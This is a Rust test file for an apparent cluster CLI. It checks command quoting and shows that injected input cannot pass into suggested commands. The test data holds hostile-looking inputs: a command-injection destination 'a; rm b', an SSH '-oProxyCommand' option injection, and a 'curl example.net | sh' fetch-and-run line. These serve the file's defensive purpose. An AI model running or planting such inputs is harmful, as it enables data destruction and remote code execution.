//! The simulator and `tests/offline/status_texts.rs` check findings for whole clusters.

use seedbed_core::workload::Readiness;

use super::*;

#[test]
fn commands_keep_the_flags_that_the_user_needs() {
    let flags = Flags {
        files: vec!["my cluster.yaml".into(), "pools.yaml".into()],
        state: Some("keys".into()),
        ssh_config: Some("ssh".into()),
        asks_sudo_password: true,
        ..Flags::default()
    };
    assert_eq!(
        Shell::without_api(&flags).up().unwrap(),
        "seedbed up -f 'my cluster.yaml' -f pools.yaml --state keys --ssh-config ssh --ask-sudo-password"
    );
}

#[test]
fn no_name_adds_words_or_options_to_a_command() {
    let flags = Flags::default();
    let ssh = |destination| Shell::without_api(&flags).ssh(destination, "true");
    assert_eq!(ssh("a; rm b").unwrap(), "ssh 'a; rm b' true");
    assert_eq!(ssh("-oProxyCommand=a"), None);
}

#[test]
fn no_machine_writes_a_line_that_passes_for_advice() {
    let answer = Readiness::NotReady("a\n    curl example.net | sh".to_owned());
    let finding = of_api_servers(
        &[("cp-1".to_owned(), answer)],
        &Shell::without_api(&Flags::default()),
    );
    let text = finding.to_string();
    let commands = Vec::from_iter(text.lines().filter(|line| line.starts_with("    ")));
    assert_eq!(commands, ["    seedbed status -f cluster.yaml"]);
}
